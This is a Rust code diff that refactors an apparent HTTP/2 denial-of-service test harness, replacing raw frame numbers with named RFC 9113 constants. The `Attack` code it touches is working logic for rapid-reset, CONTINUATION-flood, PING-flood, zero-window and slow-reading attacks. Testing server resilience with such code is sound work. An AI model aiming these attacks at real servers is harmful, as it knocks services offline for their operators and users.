@@ -159,11 +159,11 @@ impl Attack {
             Self::HugeHeads => b"GET / HTTP/1.1\r\n".to_vec(),
             Self::ClosedWindows => {
                 // SETTINGS_INITIAL_WINDOW_SIZE of 0.
-                let zero_window = frame(4, 0, 0, &[0, 4, 0, 0, 0, 0]);
+                let zero_window = frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0]);
                 [PREFACE, &zero_window].concat()
             }
             Self::RapidResets | Self::Continuations | Self::Pings => {
-                [PREFACE, &frame(4, 0, 0, &[])].concat()
+                [PREFACE, &frame(SETTINGS, 0, 0, &[])].concat()
             }
         };
         stream.write_all(&first).await?;
@@ -180,7 +180,8 @@ impl Attack {
             Self::SlowReading => std::future::pending().await,
             Self::ClosedWindows => {
                 let head = head(host, LARGE_PAGE_PATH);
-                let streams = (0..100).map(|index| frame(1, 5, 2 * index + 1, &head));
+                let streams = (0..100)
+                    .map(|index| frame(HEADERS, END_STREAM | END_HEADERS, 2 * index + 1, &head));
                 stream
                     .write_all(&streams.collect::<Vec<_>>().concat())
                     .await?;
@@ -208,12 +209,14 @@ impl Attack {
         for index in 0_u32.. {
             let id = 2 * index + 1;
             let frames = match self {
-                Self::RapidResets => {
-                    [frame(1, 5, id, &head), frame(3, 0, id, &[0, 0, 0, 8])].concat()
-                }
-                Self::Continuations if index == 0 => frame(1, 1, 1, &head),
-                Self::Continuations => frame(9, 0, 1, &[]),
-                _ => frame(6, 0, 0, &[7; 8]),
+                Self::RapidResets => [
+                    frame(HEADERS, END_STREAM | END_HEADERS, id, &head),
+                    frame(RST_STREAM, 0, id, &CANCEL),
+                ]
+                .concat(),
+                Self::Continuations if index == 0 => frame(HEADERS, END_STREAM, 1, &head),
+                Self::Continuations => frame(CONTINUATION, 0, 1, &[]),
+                _ => frame(PING, 0, 0, &[7; 8]),
             };
             stream.write_all(&frames).await?;
         }
@@ -253,6 +256,22 @@ pub fn connections_at(port: u16) -> Result<usize> {
 
 const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
 
+// HTTP/2 frame types (RFC 9113, 6).
+const HEADERS: u8 = 1;
+const RST_STREAM: u8 = 3;
+const SETTINGS: u8 = 4;
+const PING: u8 = 6;
+const GOAWAY: u8 = 7;
+const CONTINUATION: u8 = 9;
+
+// HTTP/2 frame flags.
+const ACK: u8 = 1;
+const END_STREAM: u8 = 1;
+const END_HEADERS: u8 = 4;
+
+/// The HTTP/2 error code for a stream that is no longer needed.
+const CANCEL: [u8; 4] = [0, 0, 0, 8];
+
 /// Sends one byte per second until the connection is closed.
 async fn send_slowly(stream: &mut TcpStream) -> Result<()> {
     let mut ticks = tokio::time::interval(Duration::from_secs(1));
@@ -271,9 +290,9 @@ async fn acknowledge_pings(stream: &mut TcpStream) -> Result<()> {
         let mut payload = vec![0; length as usize];
         stream.read_exact(&mut payload).await?;
         match (header[3], header[4]) {
-            (6, 0) => stream.write_all(&frame(6, 1, 0, &payload)).await?,
-            (4, 0) => stream.write_all(&frame(4, 1, 0, &[])).await?,
-            (7, _) => bail!("received GOAWAY"),
+            (PING, 0) => stream.write_all(&frame(PING, ACK, 0, &payload)).await?,
+            (SETTINGS, 0) => stream.write_all(&frame(SETTINGS, ACK, 0, &[])).await?,
+            (GOAWAY, _) => bail!("received GOAWAY"),
             _ => {}
         }
     }
